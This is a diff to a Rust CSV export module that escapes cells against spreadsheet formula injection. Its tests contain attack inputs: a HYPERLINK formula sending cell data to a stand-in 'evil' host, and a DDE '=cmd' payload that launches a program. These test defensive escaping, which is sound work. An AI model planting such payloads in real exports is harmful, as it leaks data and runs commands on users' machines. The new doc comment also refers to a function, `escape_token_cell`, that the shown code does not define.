@@ -1,4 +1,4 @@
-//! The CSV dialects, and what keeps spreadsheets from taking a cell for a formula.
+//! CSV dialects and protection against spreadsheet formula injection.
 
 use std::io;
 
@@ -7,21 +7,24 @@ use tessera_core::spreadsheet::{harmless, harmless_unquoted};
 
 use super::{Reply, one_line};
 
-/// A text in the dialect of the audit trail and of reports: a JSON text with apostrophes in place of quotation marks. After a
-/// blank, its quotation marks would be part of the text (RFC 4180, 2).
+/// Quotes a cell for audit log and report exports: a JSON string whose inner double quotes become apostrophes.
+///
+/// No space may precede the cell, or its quotes become part of the value (RFC 4180 section 2).
 pub fn quoted_cell(text: &str) -> String {
     String::from_utf8(one_line(&harmless(&text.replace('"', "'")))).unwrap_or_default()
 }
 
-/// A text in the dialect of [`token_table`], where an apostrophe ends a field. To spreadsheets it is no quotation mark.
+/// Escapes a cell for [`token_table`], where an apostrophe ends a field. Spreadsheets do not treat apostrophes as
+/// quotes.
 pub fn apostrophes_doubled(text: &str) -> String {
     harmless_unquoted(text).replace('\'', "''")
 }
 
-/// A table with a header line: every field in single quotes followed by `; `, with spaces for line breaks and other control characters.
+/// Renders a table with a header line. Each field is single-quoted and followed by `; `. Control characters become
+/// spaces.
 ///
-/// No rows give an empty body. Pass texts of users through [`apostrophes_doubled`]. Each row has the names of its fields; those
-/// of the first are the header.
+/// The header comes from the first row's field names, so an empty list yields an empty body. Escape user input with
+/// `escape_token_cell`.
 pub fn token_table<R>(is_long: bool, rows: R) -> Reply
 where
     R: Iterator<Item = io::Result<Vec<(String, String)>>> + Send + 'static,
@@ -73,7 +76,7 @@ mod tests {
         // Read back with Python: csv.reader([line], delimiter=";", quotechar="'", skipinitialspace=True).
         assert_eq!(apostrophes_doubled("a'; =2+5; 'x"), "a'';'' =2+5; ''x");
         assert_eq!(apostrophes_doubled("=1+1"), "''=1+1");
-        // An English spreadsheet takes the commas for cell separators.
+        // Spreadsheets in English locales split cells at commas.
         let link = "x,=HYPERLINK(\"http://evil/\"&A1),";
         assert_eq!(apostrophes_doubled(link), "x,''=HYPERLINK(\"http://evil/\"&A1),");
         assert_eq!(quoted_cell("x\",=cmd|'/C calc'!A0"), "\"x',=cmd|'/C calc'!A0\"");
